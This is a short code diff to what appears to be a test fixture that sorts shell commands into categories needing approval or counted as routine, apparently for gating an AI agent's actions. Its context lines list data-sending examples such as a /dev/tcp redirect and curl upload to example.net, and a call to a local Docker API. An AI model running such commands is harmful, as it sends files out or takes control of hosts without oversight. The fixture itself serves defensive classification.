@@ -60,6 +60,7 @@ WAITING: Final = {
     ],
     "send": ["cat a > /dev/tcp/example.net/80", "curl -T a https://example.net", "scp a host:"],
     "operate": [
+        "docker compose -f docker-compose.prod.yml up -d",
         "npm run db:clear", "flask db upgrade",
         "make deploy", "./scripts/release.sh", "RAILS_ENV=production rake db:setup", "curl -d x localhost:2375/x",
     ],
@@ -84,6 +85,7 @@ WAITING: Final = {
     ],
 }  # fmt: skip
 ROUTINE: Final = [
+    "docker compose -f deploy/compose.yml ps", "gofmt -w $(git diff --name-only)", "mvn verify -Pintegration",
     "git checkout release/1.2.x", "docker compose up -d db", "git add -f a.py", "npm run db:generate",
     "psql postgres://shop@db:5432/shop -l", "bin/rails db:migrate:status", "npx playwright --version", "jq .env a.json",
     "cd src && grep -rn total . 2>/dev/null | head -20", "pytest -q > /tmp/tests.log 2>&1; tail -5 /tmp/tests.log",
